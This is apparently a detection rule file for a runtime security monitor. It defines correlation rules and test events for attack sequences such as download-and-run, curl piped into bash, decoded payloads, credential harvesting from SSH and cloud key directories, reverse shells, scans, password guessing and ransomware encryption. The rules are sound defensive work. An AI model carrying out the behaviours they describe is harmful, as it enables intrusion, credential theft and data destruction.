# Attacks that no single event shows: sequences and thresholds.

- macro: is_downloader
  condition: (proc.name in (download_tools) or (proc.name = busybox and proc.args[0] in (download_tools)))

- macro: is_improvised_relay
  condition: (proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories))

- macro: upload_started
  condition: >
    (program_started and ((proc.name in (curl, wget) and proc.args regex '(.* )?(-[a-zA-Z]*T|--upload-file|--post-file|--body-file|[^ ]*@[-/.]|(-[a-zA-Z]*[dF]|--data[a-z-]*|--form|--json) ?([^ =]*=)?[@<]).*')
                          or (proc.name in (relay_tools) and proc.stdin.type in (pipe, file) and not proc.stdin.name startswith /dev/)))

- correlation: Downloaded file run
  desc: >
    A file that a transfer tool had written was started, under any name. This is how most malware gets onto a host.
    Scripts count here only in temporary directories, and not if a shell reads them from its input or with `source`.
    False positives: installers that people download and run.
    What to do: find the address in the command line of the first step, and copy the file.
  within: 10m
  by: [fs.key]
  steps:
    - condition: file_opened_to_write and is_downloader
    - condition: >
        (program_started or (file_opened_to_read and fd.name pmatch (scratch_directories) and proc.script exists and fd.name = val(proc.script)))
        and not run_by_administration and not run_by_image_builder
  output: Downloaded file run | file=%step1.fd.name download=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: ERROR
  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105, T1204.002]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.key: a, proc.name: curl}
        - {evt.type: execve, fs.key: a}
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.key: a, proc.name: wget}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fs.key: a, fd.name: /tmp/i, proc.script: /tmp/i}
    quiet:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.key: a, proc.name: curl}
        - {evt.type: execve, fs.key: b}
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.key: a, proc.name: ld}
        - {evt.type: execve, fs.key: a}
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.key: a, proc.name: curl}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fs.key: a, fd.name: /tmp/data, proc.script: /srv/job.py}

- correlation: Downloaded script run
  desc: >
    A script that a transfer tool had written outside of the temporary directories was started under the same name.
    False positives: installers that people download and run.
    What to do: find the address in the command line of the first step, and read the script.
  within: 10m
  steps:
    - condition: file_opened_to_write and is_downloader
      by: [container.id, fd.name]
    - condition: >
        program_started and proc.script exists and not proc.script pmatch (scratch_directories)
        and not run_by_administration and not run_by_image_builder
      by: [container.id, proc.script]
  output: Downloaded script run | file=%proc.script download=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105, T1059.004]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, container.id: host, fd.name: /root/i.sh, proc.name: wget}
        - {evt.type: execve, container.id: host, proc.script: /root/i.sh}
    quiet:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, container.id: host, fd.name: /root/i.sh, proc.name: wget}
        - {evt.type: execve, container.id: host, proc.script: /root/own.sh}

# The shell opens the file, so only its name connects it with the download.
- macro: download_redirected
  condition: (program_started and is_downloader and proc.stdout.type = file and not proc.stdout.name in (/dev/null, /dev/tty))

- correlation: Redirected download run
  desc: >
    The output of a transfer tool was redirected to a file, which was then started under the same name.
    False positives: installers that people download and run.
    What to do: find the address in the command line of the first step, and copy the file.
  within: 10m
  steps:
    - condition: download_redirected
      by: [container.id, proc.stdout.name]
    - condition: >
        program_started
        and not run_by_administration and not run_by_image_builder
      by: [container.id, proc.exepath]
  output: Redirected download run | file=%proc.exepath download=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: ERROR
  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105]
  examples:
    fires:
      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.exepath: /tmp/a}
    quiet:
      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.exepath: /tmp/b}

- correlation: Redirected download run as a script
  desc: >
    The output of a transfer tool was redirected to a file, which was then run by an interpreter under the same name.
    False positives: installers that people download and run.
    What to do: find the address in the command line of the first step, and copy the file.
  within: 10m
  steps:
    - condition: download_redirected
      by: [container.id, proc.stdout.name]
    - condition: >
        program_started and proc.script exists
        and not run_by_administration and not run_by_image_builder
      by: [container.id, proc.script]
  output: Redirected download run as a script | file=%proc.script download=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105]
  examples:
    fires:
      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.script: /tmp/a}
    quiet:
      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.script: /tmp/b}

# sudo passes its input on, but through a pipe of its own if it has a terminal.
- macro: pipe_is_run
  condition: >
    (program_started and proc.stdin.type = pipe
     and (runs_its_input or (runs_code_of_its_arguments and proc.args regex '.*(exec|eval)[ (][^;]*(stdin|STDIN).*')
          or (proc.name = xargs and proc.args endswith 'sh -c')
          or (proc.name = sudo and proc.args regex '(-u [^ ]+ |-[^ ]+ )*([^ ]*/)?(ba|da|z)?sh( -s?( .*)?)?')))

- correlation: Download piped into a shell
  desc: >
    A transfer tool wrote to a pipe from which a shell or an interpreter took its commands. Nobody has stored or
    verified them. Malware is often installed in this way, but also some software.
    False positives: people who follow installation instructions.
    What to do: download the file in an isolated environment and check its content.
  within: 1m
  ordered: false
  steps:
    - condition: program_started and is_downloader and proc.stdout.type = pipe
      by: [proc.stdout.name]
    - condition: pipe_is_run and not run_by_administration and not run_by_image_builder
      by: [proc.stdin.name]
  output: Download piped into a shell | download=%step1.proc.cmdline shell=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105, T1059.004]
  examples:
    fires:
      - - {evt.type: execve, proc.name: curl, proc.stdout.type: pipe, proc.stdout.name: a}
        - {evt.type: execve, proc.name: bash, proc.args: -s -- --yes, proc.stdin.type: pipe, proc.stdin.name: a}
    quiet:
      - - {evt.type: execve, proc.name: curl, proc.stdout.type: pipe, proc.stdout.name: a}
        - {evt.type: execve, proc.name: python3, proc.args: -m json.tool, proc.stdin.type: pipe, proc.stdin.name: a}
      - - {evt.type: execve, proc.name: curl, proc.stdout.type: pipe, proc.stdout.name: a}
        - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe, proc.stdin.name: b}

# In `bash <(curl URL)`, the pipe is no standard stream of the shell. So only the common parent connects both programs.
- correlation: Download run through a substitution
  desc: >
    A transfer tool wrote to a pipe, while a shell or an interpreter with the same parent ran a pipe as its script.
    False positives: people who follow installation instructions.
    What to do: download the file in an isolated environment and check its content.
  within: 2s
  ordered: false
  by: [proc.pkey]
  steps:
    - condition: program_started and is_downloader and proc.stdout.type = pipe
    - condition: program_started and (is_shell or is_interpreter) and proc.args[0] startswith /dev/fd/ and not run_by_administration and not run_by_image_builder
  output: Download run through a substitution | download=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105, T1059.004]
  examples:
    fires:
      - - {evt.type: execve, proc.name: curl, proc.stdout.type: pipe, proc.pkey: a}
        - {evt.type: execve, proc.name: bash, 'proc.args[0]': /dev/fd/63, proc.pkey: a}
    quiet:
      - - {evt.type: execve, proc.name: curl, proc.stdout.type: pipe, proc.pkey: a}
        - {evt.type: execve, proc.name: diff, 'proc.args[0]': /dev/fd/63, proc.pkey: a}

- macro: decoder_started
  condition: >
    (program_started
     and ((proc.name in (base64, base32, basenc, openssl, gpg, gzip, xz, bzip2) and proc.args regex '(.* )?(-[a-z]*[dD][a-z]*|--decode|--decrypt|--decompress)( .*)?')
          or (proc.name = xxd and proc.args contains -r) or proc.name in (rev, uudecode)))

- correlation: Decoded text piped into a shell
  desc: >
    A decoder such as base64 wrote to a pipe from which a shell or an interpreter took its commands. Attackers encode
    commands to hide them from logs and filters.
    False positives: tools that encode a script to avoid quoting.
    What to do: decode the text from the command line of the parent, and check what the shell has started.
  within: 1m
  ordered: false
  steps:
    - condition: decoder_started and proc.stdout.type = pipe
      by: [proc.stdout.name]
    - condition: pipe_is_run and not run_by_administration and not run_by_image_builder
      by: [proc.stdin.name]
  output: Decoded text piped into a shell | decoder=%step1.proc.cmdline shell=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_defense_evasion, mitre_execution, T1140, T1027]
  examples:
    fires:
      - - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe, proc.stdin.name: a}
        - {evt.type: execve, proc.name: base64, proc.args: -d, proc.stdout.type: pipe, proc.stdout.name: a}
    quiet:
      - - {evt.type: execve, proc.name: sh, proc.args: -c tar x, proc.stdin.type: pipe, proc.stdin.name: a}
        - {evt.type: execve, proc.name: base64, proc.args: -d, proc.stdout.type: pipe, proc.stdout.name: a}

- correlation: Decoded file run
  desc: >
    The output of a decoder such as base64 was redirected to a file, which was then started. Attackers bring programs
    onto a host as text in this way.
    False positives: self-extracting installers.
    What to do: copy the file, and find out where the encoded text came from.
  within: 10m
  steps:
    - condition: decoder_started and not proc.name in (gzip, xz, bzip2) and proc.stdout.type = file and not proc.stdout.name in (/dev/null, /dev/tty)
      by: [container.id, proc.stdout.name]
    - condition: program_started and not run_by_administration and not run_by_image_builder
      by: [container.id, proc.program]
  output: Decoded file run | file=%proc.program decoder=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_defense_evasion, mitre_execution, T1140, T1027]
  examples:
    fires:
      - - {evt.type: execve, proc.name: base64, proc.args: -d, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.program: /tmp/a}
    quiet:
      - - {evt.type: execve, proc.name: base64, proc.args: -d, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.program: /tmp/b}

# Remembering each file that an interpreter writes would fill the memory of correlations. So the process connects the steps.
- correlation: Script run after a download by an interpreter
  desc: >
    An interpreter connected to a public address, created a file, and within seconds had a shell run a script that is
    not installed. Droppers in Python and Perl work like this.
    False positives: installers and build tools.
    What to do: compare the created file with the script, and read the script.
  within: 10s
  steps:
    - condition: connection_opened and is_interpreter and not fd.sport = 53 and not fd.snet in (private_networks)
      by: [proc.key]
    - condition: file_opened_to_write and evt.is_open_create = true and is_interpreter and not fd.name contains /__pycache__/
      by: [proc.key]
    - condition: >
        program_started and basename(proc.exepath) in (shells) and proc.script exists and not proc.script pmatch (system_program_directories, /etc)
        and not run_by_administration and not run_by_image_builder
      by: [proc.akey]
  output: Script run after a download by an interpreter | script=%proc.script created=%step2.fd.name server=%step1.fd.sip client=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1105, T1059.006]
  examples:
    fires:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, proc.name: python3, proc.key: a}
        - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, evt.is_open_create: true, fd.name: /root/p, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.exepath: /usr/bin/dash, proc.script: /root/p, proc.akey: [b, a]}
    quiet:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.exepath: /usr/bin/dash, proc.script: /root/p, proc.akey: [b, a]}

- correlation: Several kinds of credentials read
  desc: >
    One script, or one program outside the system directories, read personal keys or credentials from two different
    directories. A client needs only its own kind; a credential stealer takes all.
    False positives: deployment tools that use several clouds.
    What to do: check whether the process has uploaded data. If in doubt, rotate the credentials.
  within: 1m
  by: [proc.key]
  steps:
    - condition: >
        file_opened_to_read and personal_secret and not fd.name endswith .pub and not fd.name endswith /.netrc
        and (is_interpreter or not run_from_system_directory)
        and not run_by_administration and not is_backup_or_audit
      count: 2
      distinct: [fd.directory]
  output: Several kinds of credentials read | file=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, filesystem, mitre_credential_access, mitre_collection, T1552.001, T1552.004, T1119]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, fd.directory: /root/.ssh, proc.name: python3, proc.key: a}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.aws/credentials, fd.directory: /root/.aws, proc.name: python3, proc.key: a}
    quiet:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, fd.directory: /root/.ssh, proc.name: python3, proc.key: a}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_ecdsa, fd.directory: /root/.ssh, proc.name: python3, proc.key: a}

- correlation: Shell after a connection
  desc: >
    An interpreter made a connection, and then it or a descendant started a shell that reads its commands from its
    input. This finds reverse shells that pass the data on themselves.
    False positives: notebooks and editors with a terminal.
    What to do: note the remote address, and look at what the shell has started.
  within: 5s
  steps:
    - condition: connection_opened and is_interpreter and not fd.sport = 53
      by: [proc.key]
    - condition: >
        program_started and is_shell and (proc.args in (shells) or proc.args regex '((-[ilps]+|--norc|--noprofile|--login)( |$))*')
        and not run_by_administration and not run_by_image_builder
      by: [proc.akey]
  output: Shell after a connection | server=%step1.fd.sip port=%step1.fd.sport client=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.006, T1095]
  examples:
    fires:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [c, b, a]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '--norc -i', proc.akey: [c, b, a]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: sh, proc.args: '', proc.akey: [a]}
    quiet:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: sh, proc.args: '-c make', proc.akey: [b, a]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [c, b]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [a], after: 6s}

- correlation: Port scan
  desc: >
    The processes of one tree tried 100 ports of one address within a minute. Scans with raw sockets are not seen.
    False positives: vulnerability scanners, and clients of passive FTP.
    What to do: check who has started the process, and what the target has open.
  within: 1m
  by: [proc.tree, fd.sip]
  steps:
    - condition: >
        evt.type = connect and fd.typechar in ('4', '6') and fd.sport < 32768
      count: 100
      distinct: [fd.sport]
  output: Port scan | target=%fd.sip ports=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_discovery, T1046]
  examples:
    fires:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 192.0.2.1, fd.sport: $n}
    quiet:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 192.0.2.1, fd.sport: 80}
      - - {repeat: 100, after: 1s, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 192.0.2.1, fd.sport: $n}

- macro: expected_host_scanner
  condition: (never_true)

- correlation: Scan for hosts
  desc: >
    New processes of one tree tried the same port of 100 addresses within a minute. Public addresses count only for the
    ports that worms attack, such as that of SSH.
    False positives: monitoring systems after their start, and tools that run a command on all hosts. Add them to
    expected_host_scanner.
    What to do: check who has started the process, and the logins on the hosts that have this port open.
  within: 1m
  by: [proc.tree, fd.sport]
  steps:
    - condition: >
        evt.type = connect and fd.typechar in ('4', '6') and proc.duration < 120000000000
        and (fd.snet in (private_networks) or fd.sport in (22, 23, 445, 2375, 3389, 5900, 6379))
        and not run_by_administration and not proc.aprogram pmatch (configuration_manager_programs)
        and not expected_host_scanner
      count: 100
      distinct: [fd.sip]
  output: Scan for hosts | port=%fd.sport hosts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_discovery, T1018]
  examples:
    fires:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 10.0.0.$n, fd.snet: 10.0.0.$n, fd.sport: 22}
    quiet:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 10.0.0.1, fd.snet: 10.0.0.1, fd.sport: 22}

- correlation: Ping sweep
  desc: >
    In one process tree, ping was started for 30 different targets within a minute.
    False positives: monitoring scripts. Add them to expected_host_scanner.
    What to do: check who has started the script, and what it has connected to afterwards.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: program_started and proc.name in (ping, ping6, arping) and not run_by_administration and not expected_host_scanner
      count: 30
      distinct: [proc.args]
  output: Ping sweep | targets=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_discovery, T1018]
  examples:
    fires:
      - - {repeat: 30, evt.type: execve, proc.name: ping, proc.args: -c1 10.0.0.$n, proc.tree: a}
    quiet:
      - - {repeat: 30, evt.type: execve, proc.name: ping, proc.args: -c1 10.0.0.1, proc.tree: a}

- correlation: Connections relayed by unexpected program
  desc: >
    A relay tool or a program in a temporary directory listened on a port, and then connected to another host. Attackers
    use such proxies to reach further networks.
    False positives: port forwarding by administrators.
    What to do: find the clients of the port, and what they have reached.
  within: 1h
  by: [proc.tree, proc.exepath]
  steps:
    - condition: evt.type = listen and succeeded and fd.typechar in ('4', '6') and is_improvised_relay
    - condition: >
        connection_opened and is_improvised_relay and not fd.sip in ("127.0.0.1", "::1") and not fd.sport = 53
  output: Connections relayed by unexpected program | listener=%step1.fd.name connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_command_and_control, T1090]
  examples:
    fires:
      - - {evt.type: listen, fd.typechar: '4', proc.tree: a, proc.exepath: /tmp/p}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.tree: a, proc.exepath: /tmp/p}
    quiet:
      - - {evt.type: listen, fd.typechar: '4', proc.tree: a, proc.exepath: /tmp/p}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 127.0.0.1, proc.tree: a, proc.exepath: /tmp/p}

- correlation: Several discovery commands
  desc: >
    Five different commands that describe the system were run within a minute by a service account or in a container.
    Attackers first find out where they are.
    False positives: people who debug a container, and support scripts.
    What to do: find the first process of the tree: it is a login, or the program that was exploited.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        program_started and proc.name in (discovery_commands) and (is_service_account or in_container)
        and not run_by_administration and not run_by_image_builder and not container_is_starting
      count: 5
      distinct: [proc.name]
  output: Several discovery commands | commands=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_discovery, T1082, T1033, T1057, T1016, T1518, T1613, T1049, T1087.001, T1069.001]
  examples:
    fires:
      - - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: id}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: uname}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: ps}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: ip}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: dpkg-query}
    quiet:
      - - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: id}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: uname}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: ps}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: ip}
        - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: id}
      - - {evt.type: execve, proc.tree: a, user.name: ann, proc.name: id}
        - {evt.type: execve, proc.tree: a, user.name: ann, proc.name: uname}
        - {evt.type: execve, proc.tree: a, user.name: ann, proc.name: ps}
        - {evt.type: execve, proc.tree: a, user.name: ann, proc.name: ip}
        - {evt.type: execve, proc.tree: a, user.name: ann, proc.name: dpkg-query}

- correlation: Passwords guessed
  desc: >
    Within two minutes, su or login failed four times, or sudo was given a password on its input four times.
    False positives: scripts that pipe a password into sudo.
    What to do: find the process that starts them, and check whether an attempt has succeeded.
  within: 2m
  by: [container.id, user.loginuid]
  steps:
    - condition: >
        ((file_opened_to_write and fd.name = /var/log/btmp and proc.name in (su, login))
          or (program_started and proc.name = sudo and proc.args regex '(-[ugp] [^ ]+ |-[^ ]+ )*(-[a-zA-Z]*S[a-zA-Z]*|--stdin)( .*)?'
              and not proc.args startswith '-H -S -n '))
        and not run_by_administration
      count: 4
  output: Passwords guessed | attempts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, users, mitre_credential_access, T1110.001]
  examples:
    fires:
      - - {repeat: 4, evt.type: openat, evt.is_open_write: true, fd.typechar: f, fd.name: /var/log/btmp, proc.name: su, container.id: host, user.loginuid: 1000}
      - - {evt.type: execve, proc.name: sudo, proc.args: '-k -u root -S true', repeat: 4, container.id: host, user.loginuid: 1000}
    quiet:
      - - {evt.type: execve, proc.name: sudo, proc.args: 'ls -S', repeat: 4, container.id: host, user.loginuid: 1000}

- correlation: Logins tried with many passwords
  desc: >
    Within two minutes, sshpass was started with five different passwords. Attackers try lists of known
    credentials in this way.
    False positives: scripts that log in to devices with their own passwords.
    What to do: check the targets in the command lines for a login that has succeeded.
  within: 2m
  by: [proc.tree]
  steps:
    - condition: program_started and proc.name = sshpass and proc.args[0] startswith -p and not run_by_administration
      count: 5
      distinct: ['proc.args[0]', 'proc.args[1]']
  output: Logins tried with many passwords | attempts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_credential_access, T1110.001, T1110.004]
  examples:
    fires:
      - - {repeat: 5, evt.type: execve, proc.name: sshpass, 'proc.args[0]': -p, 'proc.args[1]': word$n, proc.tree: a}
    quiet:
      - - {repeat: 5, evt.type: execve, proc.name: sshpass, 'proc.args[0]': -p, 'proc.args[1]': word, proc.tree: a}

- correlation: Many files given a new suffix
  desc: >
    The processes of one tree added a suffix to the names of 200 files within a minute. Ransomware marks in this way
    what it has encrypted.
    False positives: batch conversions, and programs that keep a copy of each file that they change.
    What to do: stop the process at once, and look at the content of a renamed file.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        file_renamed and fs.path.written startswith concat(fs.path.removed, '.')
        and not fs.path.written regex '.*[.]([0-9]+|bak|orig|old|tmp|deleted|done|processed)'
        and not run_by_administration and not run_by_image_builder and not is_container_runtime
      count: 200
      distinct: [fs.path.removed]
  output: Many files given a new suffix | files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: ERROR
  tags: [host, container, filesystem, mitre_impact, T1486]
  examples:
    fires:
      - - {repeat: 200, evt.type: rename, proc.tree: a, fs.path.removed: /srv/$n/a.pdf, fs.path.written: /srv/$n/a.pdf.locked}
    quiet:
      - - {repeat: 200, evt.type: rename, proc.tree: a, fs.path.removed: /srv/$n/a.pdf.part, fs.path.written: /srv/$n/a.pdf}
      - - {repeat: 200, evt.type: rename, proc.tree: a, fs.path.removed: /var/log/$n.log, fs.path.written: /var/log/$n.log.1}

- correlation: Many files encrypted
  desc: >
    The processes of one tree started OpenSSL or GnuPG to encrypt 20 different files within a minute. Ransomware that is
    a shell script works in this way.
    False positives: backups that encrypt each file by itself. Declare them as backup jobs, or add an exception.
    What to do: stop the process tree at once. The command line or a parent process may still have the key.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        program_started
        and ((proc.name = openssl and proc.args regex '(enc|aes[-a-z0-9]*|chacha20) (.* )?-in .*' and not proc.args regex '.* -d( .*)?')
             or (proc.name = gpg and proc.args regex '(.* )?(-[ce]|--symmetric|--encrypt) .*'))
        and not run_by_administration and not is_backup_or_audit
      count: 20
      distinct: [proc.args]
  output: Many files encrypted | files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_impact, T1486]
  examples:
    fires:
      - - {repeat: 20, evt.type: execve, proc.tree: a, proc.name: gpg, proc.args: --batch -c /srv/$n.pdf}
    quiet:
      - - {repeat: 20, evt.type: execve, proc.tree: a, proc.name: openssl, proc.args: enc -d -aes256 -in /srv/$n.enc}

- correlation: Program written, run and deleted
  desc: >
    A script or a transfer tool wrote a binary into a temporary directory, which was started and then deleted. Malware
    does that so that no file can be examined.
    False positives: self-extracting installers.
    What to do: if the process still runs, copy /proc/PID/exe.
  within: 10m
  steps:
    - condition: file_opened_to_write and fd.name pmatch (scratch_directories) and (is_shell or is_interpreter or is_downloader or proc.name in (dd, tee, openssl))
      by: [container.id, fd.name]
    - condition: >
        program_started and proc.exepath pmatch (scratch_directories)
        and not run_by_administration and not run_by_image_builder
      by: [container.id, proc.exepath]
    - condition: >
        file_removed and fs.path.removed pmatch (scratch_directories)
      by: [container.id, fs.path.removed]
  output: Program written, run and deleted | file=%fs.path.removed writer=%step1.proc.cmdline run=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, filesystem, process, mitre_defense_evasion, T1070.004]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, container.id: host, fd.name: /tmp/x, proc.name: sh}
        - {evt.type: execve, container.id: host, proc.exepath: /tmp/x}
        - {evt.type: unlinkat, container.id: host, fs.path.removed: /tmp/x}
    quiet:
